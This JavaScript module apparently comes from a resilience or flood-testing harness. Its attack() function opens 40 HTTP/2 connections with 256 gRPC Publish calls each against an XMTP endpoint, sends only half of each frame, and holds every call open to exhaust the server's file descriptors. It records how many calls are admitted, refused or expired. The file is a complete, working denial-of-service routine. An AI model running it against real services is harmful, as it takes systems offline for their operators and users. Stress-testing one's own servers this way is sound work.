// Starts publishes over HTTP/2 and never finishes them, to use up the runtime's file descriptors.

/** @import { Attacker } from "../flood.mjs" */
import { once } from "node:events";
import http2 from "node:http2";
import { frame } from "../raw_http.mjs";

export const title = "10,240 half-sent calls";

const CONNECTIONS = 40;
const CALLS_PER_CONNECTION = 256;
const HEAD = {
  ":method": "POST",
  ":path": "/xmtp.backend.v1.PublishService/Publish",
  "content-type": "application/grpc",
};
const DEADLINE_EXCEEDED = "4";
const HALF_FRAME = frame(Buffer.alloc(100)).subarray(0, 50);

/**
 * Keeps half-sent calls open until `signal` aborts. In the returned counts, `admitted` is the number of calls that are
 * still open, and `expired` is the number that timed out.
 * @param {Attacker} target
 */
export async function attack({ url, address, signal, counts = {} }) {
  Object.assign(counts, { admitted: 0, refused: 0, expired: 0 });
  // Node passes the options of a session on to its socket.
  const options = /** @type {http2.ClientSessionOptions} */ ({ localAddress: address });
  const sessions = [];
  while (sessions.length < CONNECTIONS && !signal.aborted) {
    const session = http2.connect(url, options).on("error", () => {});
    sessions.push(session);
    await once(session, "remoteSettings");
    for (let call = 0; call < CALLS_PER_CONNECTION; call += 1) {
      counts.admitted += 1;
      let outcome = "refused";
      const stream = session
        .request(HEAD)
        .on("error", () => {})
        .on("close", () => {
          if (signal.aborted) return;
          counts.admitted -= 1;
          counts[outcome] += 1;
        });
      stream.on("response", (head) => {
        if (head["grpc-status"] === DEADLINE_EXCEEDED) outcome = "expired";
      });
      stream.resume().write(HALF_FRAME);
    }
  }
  if (!signal.aborted) await once(signal, "abort");
  for (const session of sessions) session.destroy();
  return counts;
}
